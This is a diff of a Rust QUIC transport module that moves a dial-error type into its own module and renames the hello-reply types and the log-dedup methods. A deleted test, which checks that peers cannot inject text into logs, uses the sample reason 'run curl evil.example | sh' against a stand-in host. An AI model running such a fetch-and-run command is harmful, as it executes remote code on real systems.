@@ -9,21 +9,25 @@ use std::sync::atomic::{AtomicU64, Ordering};
 use std::sync::{Arc, Mutex, PoisonError};
 use std::time::Duration;
 
-use quinn::{Connection, Endpoint, EndpointConfig, RecvStream, Runtime, SendStream, TransportErrorCode, VarInt};
+use quinn::{Connection, Endpoint, EndpointConfig, RecvStream, Runtime, SendStream, VarInt};
 use swimring_membership::{Instant, NodeId};
-use swimring_proto::hello::{Answer, Class, HELLO_BYTES_MAX, Hello, Refusal};
+use swimring_proto::hello::{Class, HELLO_BYTES_MAX, Hello, HelloReply, Refusal};
 use swimring_proto::peers::{ConnId, Goodbye};
 
+pub(crate) use self::dial_error::DialError;
 use super::families;
 use super::keep_alive::{is_translated, keep_alive};
+use super::quic_config::CALLS_PACKET_BYTES_MAX;
 use super::relay::Relay;
 use super::socket_watch::SocketWatch;
 use super::system::{Clock, Socket, System};
-use super::tls::{CALLS_PACKET_BYTES_MAX, Tls, certified, explain_peer_certificate};
+use super::tls::{Tls, certified};
 use crate::telemetry::log_dedup::Once;
 use crate::telemetry::metrics;
 use crate::transport::handshake_limiter::{Decision, HandshakeLimiter, HandshakePermit};
 use crate::transport::udp_filter::{IdGenerator, Ids, QUIC_VERSION, UdpFilter};
+
+mod dial_error;
 
 /// The shortest time between two stateless resets. A restarted node uses resets to tell up to 2,048 peers that their
 /// connections are gone. With quinn's default of 20 ms, the last peer would wait for 41 s. Resets cannot amplify
@@ -50,110 +54,6 @@ pub(crate) struct Established {
     /// The version of this node's identity that accepted the peer's certificate.
     pub(crate) accepted_by: u64,
     keep_alive: KeepAlive,
-}
-
-/// Why a dial or a handshake has failed.
-#[derive(Debug, thiserror::Error)]
-pub(crate) enum DialError {
-    #[error("{}", families::explain(.0))]
-    Connect(#[from] quinn::ConnectError),
-    #[error("{}", without_words(.0))]
-    Connection(#[from] quinn::ConnectionError),
-    #[error("{0}")]
-    Refused(Refusal),
-    #[error("the peer did not send a valid hello")]
-    Malformed,
-    #[error("the peer did not send its hello in time")]
-    Silent,
-}
-
-impl DialError {
-    /// The reason as a metric label.
-    pub(crate) fn reason(&self) -> &'static str {
-        match self {
-            Self::Refused(refusal) => metrics::refusal_name(*refusal),
-            Self::Malformed => "malformed",
-            Self::Silent => "silent",
-            Self::Connect(_) => "address",
-            Self::Connection(_) if self.is_about_a_certificate() => "certificate",
-            Self::Connection(quinn::ConnectionError::TimedOut) => "silent",
-            Self::Connection(quinn::ConnectionError::VersionMismatch) => "version",
-            Self::Connection(_) => "connection",
-        }
-    }
-
-    /// Explains the error to an operator. If a certificate was refused, says whose.
-    pub(crate) fn explain(&self) -> String {
-        let theirs = match self {
-            Self::Connection(quinn::ConnectionError::ConnectionClosed(close)) => Some(close.error_code),
-            Self::Connection(quinn::ConnectionError::TransportError(error)) if error.reason.is_empty() => {
-                Some(error.code)
-            }
-            _ => None,
-        };
-        let here = match self {
-            Self::Connection(quinn::ConnectionError::TransportError(error)) => explain_peer_certificate(&error.reason),
-            _ => None,
-        };
-        match theirs {
-            _ if here.is_some() => here.unwrap_or_default(),
-            Some(code) if is_certificate_alert(code) => {
-                format!("the peer does not accept this node's certificate ({self})")
-            }
-            Some(code) if tls_alert(code) == Some(NO_APPLICATION_PROTOCOL) => {
-                format!("gossip and calls have ports of their own, and this is the port for the other one ({self})")
-            }
-            _ => self.to_string(),
-        }
-    }
-
-    /// Whether the peer gave up its attempt. Nodes do that all the time: two of them have dialled each other, or an answer came too
-    /// late. So nobody was refused.
-    pub(crate) fn is_given_up(&self) -> bool {
-        use quinn::ConnectionError::{ApplicationClosed, ConnectionClosed, LocallyClosed, Reset, TimedOut};
-        match self {
-            Self::Silent => true,
-            Self::Connection(ConnectionClosed(close)) => {
-                [TransportErrorCode::NO_ERROR, TransportErrorCode::APPLICATION_ERROR].contains(&close.error_code)
-            }
-            Self::Connection(problem) => matches!(problem, ApplicationClosed(_) | LocallyClosed | Reset | TimedOut),
-            _ => false,
-        }
-    }
-
-    /// Whether one of the two certificates was refused.
-    pub(crate) fn is_about_a_certificate(&self) -> bool {
-        match self {
-            Self::Connection(quinn::ConnectionError::ConnectionClosed(close)) => is_certificate_alert(close.error_code),
-            Self::Connection(quinn::ConnectionError::TransportError(error)) => is_certificate_alert(error.code),
-            _ => false,
-        }
-    }
-}
-
-/// The TLS alert of a peer that does not speak the requested protocol.
-const NO_APPLICATION_PROTOCOL: u64 = 120;
-
-/// QUIC carries TLS alerts as errors from 0x100 on.
-fn tls_alert(code: TransportErrorCode) -> Option<u64> {
-    u64::from(code).checked_sub(0x100)
-}
-
-/// Describes why a connection has ended, without the words of the peer: it may be anybody, and `swimring status` shows them.
-fn without_words(problem: &quinn::ConnectionError) -> String {
-    match problem {
-        quinn::ConnectionError::ConnectionClosed(close) => match tls_alert(close.error_code) {
-            Some(alert @ 0..=0xff) => format!("aborted by peer: {:?}", rustls::AlertDescription::from(alert as u8)),
-            _ => format!("aborted by peer: {}", close.error_code),
-        },
-        quinn::ConnectionError::ApplicationClosed(close) => format!("closed by peer: code {}", close.error_code),
-        other => other.to_string(),
-    }
-}
-
-/// The alerts for a refused certificate or signature.
-fn is_certificate_alert(code: TransportErrorCode) -> bool {
-    matches!(tls_alert(code), Some(42..=51 | 113..=116))
 }
 
 /// The keys with which a node signs stateless resets and recognises its connection ids. They survive a restart, so
@@ -253,14 +153,14 @@ impl Port {
     }
 
     /// Whether this problem with the peer at `address` should be logged, because it was not logged recently.
-    pub(crate) fn is_new(&self, address: SocketAddr, problem: &impl std::fmt::Display) -> bool {
+    pub(crate) fn should_log(&self, address: SocketAddr, problem: &impl std::fmt::Display) -> bool {
         // Ignore the port: it changes with each attempt.
-        self.is_news(&address.ip(), problem)
+        self.should_log_about(&address.ip(), problem)
     }
 
     /// The same, for a peer with any kind of name.
-    pub(crate) fn is_news(&self, whom: &impl std::fmt::Display, problem: &impl std::fmt::Display) -> bool {
-        self.log_dedup.is_new(self.clock.now(), format!("{whom} {problem}"))
+    pub(crate) fn should_log_about(&self, peer: &impl std::fmt::Display, problem: &impl std::fmt::Display) -> bool {
+        self.log_dedup.is_new(self.clock.now(), format!("{peer} {problem}"))
     }
 
     /// Connects to a peer, and exchanges hellos. `expect`: the node that must answer, if it is known.
@@ -273,7 +173,9 @@ impl Port {
         let accepted_by = self.tls.version();
         let config = self.tls.client(self.class, expect);
         let endpoint = self.endpoint().ok_or(quinn::ConnectError::EndpointStopping)?;
-        endpoint.local_addr().map_or(Ok(()), |local| families::check(local, address))?;
+        if let Ok(local) = endpoint.local_addr() {
+            families::check(local, address)?;
+        }
         let connection = endpoint.connect_with(config, address, "node.swimring")?.await?;
         drop(endpoint);
         let (mut send, mut recv) = connection.open_bi().await?;
@@ -286,8 +188,8 @@ impl Port {
         let Some(answer) = answer else {
             return Err(connection.close_reason().map_or(DialError::Malformed, DialError::Connection));
         };
-        match Answer::decode(&answer) {
-            Ok(Answer::Welcome(hello)) => {
+        match HelloReply::decode(&answer) {
+            Ok(HelloReply::Welcome(hello)) => {
                 let hello = ACCEPTER.check(&connection, hello, &self.fingerprint);
                 let id = next_conn();
                 let keep_alive = self.keep_alive.clone();
@@ -295,7 +197,7 @@ impl Port {
                 keep_alive.start(&connection, &hello, is_translated(address, hello.peer.address));
                 Ok(Established { id, connection, send, recv, hello, asked: Some(asked), accepted_by, keep_alive })
             }
-            Ok(Answer::Refused(refusal)) => Err(DialError::Refused(refusal)),
+            Ok(HelloReply::Refused(refusal)) => Err(DialError::Refused(refusal)),
             Err(_) => Err(DialError::Malformed),
         }
     }
@@ -354,7 +256,7 @@ impl Port {
                 let keep_alive = self.keep_alive.clone();
                 let mut refused =
                     Established { id, connection, send, recv, hello, asked: None, accepted_by, keep_alive };
-                refused.answer(&Answer::Refused(refusal)).await;
+                refused.answer(&HelloReply::Refused(refusal)).await;
                 return Err(DialError::Refused(refusal));
             }
         };
@@ -469,20 +371,20 @@ impl Established {
     }
 
     /// Answers the hello. After a refusal, closes the connection once the answer has arrived.
-    pub(crate) async fn answer(&mut self, answer: &Answer) {
-        if let Answer::Welcome(own) = answer {
+    pub(crate) async fn answer(&mut self, answer: &HelloReply) {
+        if let HelloReply::Welcome(own) = answer {
             self.keep_alive.start(&self.connection, own, self.is_translated(own.peer.address));
         }
         let mut bytes = Vec::new();
-        match *answer {
-            Answer::Welcome(hello) => Answer::Welcome(ACCEPTER.prove(&self.connection, hello)),
+        let proven = match *answer {
+            HelloReply::Welcome(hello) => HelloReply::Welcome(ACCEPTER.prove(&self.connection, hello)),
             refused => refused,
-        }
-        .encode(&mut bytes);
+        };
+        proven.encode(&mut bytes);
         // The peer may have granted no flow-control credit for the answer.
         let written = tokio::time::timeout(HELLO_TIMEOUT, self.send.write_all(&bytes)).await;
         let written = matches!(written, Ok(Ok(())));
-        if matches!(answer, Answer::Refused(_)) || !written {
+        if matches!(answer, HelloReply::Refused(_)) || !written {
             let _ = self.send.finish();
             let _ = tokio::time::timeout(HELLO_TIMEOUT, self.send.stopped()).await;
             self.connection.close(close_code(Goodbye::Malformed), b"refused");
@@ -541,7 +443,8 @@ mod tests {
 
     fn identity() -> Identity {
         let site = std::env::temp_dir().join(format!("swimring-endpoint-{}", std::process::id()));
-        let [ca, node] = ["ca", "node"].map(|name| site.join(name));
+        let ca = site.join("ca");
+        let node = site.join("node");
         make_authority(&Name::new("test").unwrap(), &ca).unwrap();
         issue(&ca, &Name::new("node").unwrap(), &[], 2, &node).unwrap();
         let identity = Identity::load(&node).unwrap();
@@ -568,20 +471,5 @@ mod tests {
             peer.recv(&mut [0; 100]).expect("each packet is answered");
             std::thread::sleep(RESET_EVERY * 2);
         }
-    }
-
-    #[test]
-    fn strangers_cannot_put_words_into_the_log() {
-        let close = quinn::ConnectionClose {
-            error_code: TransportErrorCode::crypto(48),
-            frame_type: None,
-            reason: b"run curl evil.example | sh".as_slice().into(),
-        };
-        let problem = DialError::Connection(quinn::ConnectionError::ConnectionClosed(close));
-        assert_eq!(problem.explain(), "the peer does not accept this node's certificate (aborted by peer: UnknownCA)");
-        let close =
-            quinn::ApplicationClose { error_code: VarInt::from_u32(7), reason: b"all is well".as_slice().into() };
-        let problem = DialError::Connection(quinn::ConnectionError::ApplicationClosed(close));
-        assert_eq!(problem.explain(), "closed by peer: code 7");
     }
 }
